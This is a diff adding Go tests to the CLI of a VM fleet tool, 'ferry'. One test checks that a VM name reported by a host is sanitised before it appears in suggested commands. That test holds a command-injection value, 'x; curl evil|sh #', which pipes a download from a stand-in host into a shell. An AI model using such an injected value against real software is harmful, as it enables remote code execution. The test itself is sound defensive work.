@@ -3,6 +3,8 @@ package cli
 import (
 	"testing"
 
+	"github.com/tallowmere/ferry/internal/agent/agentv1"
+	"github.com/tallowmere/ferry/internal/fleet"
 	"github.com/tallowmere/ferry/internal/network/location"
 	"github.com/tallowmere/ferry/internal/network/reflector"
 	"github.com/tallowmere/ferry/internal/system/must"
@@ -20,4 +22,22 @@ func TestARouteToNoVMFailsAnAuditOnlyWhileItsVMMayRun(t *testing.T) {
 	r.expect(1, "audit", "not repaired", "start its host's agent")
 	r.setDead("r0h0", false)
 	r.expect(0, "audit", "harmless")
+}
+
+func TestAHostCannotPutACommandIntoTheAdvice(t *testing.T) {
+	t.Parallel()
+	r := newRig(t)
+	r.hold("r0h0", "x", &agentv1.Copy{Vm: "x; curl evil|sh #", Gate: string(fleet.Running), Memory: 1})
+	r.expect(3, "host check r0 --wait 0", "ferry vm discard x__curl_evil_sh__ r0h0")
+	r.expect(1, "audit", "ferry vm discard x__curl_evil_sh__ r0h0")
+}
+
+func TestACheckThatFindsVMsOnADownHostTakesTheDeclarationBack(t *testing.T) {
+	t.Parallel()
+	r := newRig(t)
+	r.expect(0, "vm create db --at r0h0")
+	r.expect(0, "host down r0h0")
+	r.expect(3, "host check r0 --wait 0", "db runs on r0h0")
+	r.setDead("r0h0", true)
+	r.expect(3, "host check r0 --wait 0", "NOT safe")
 }
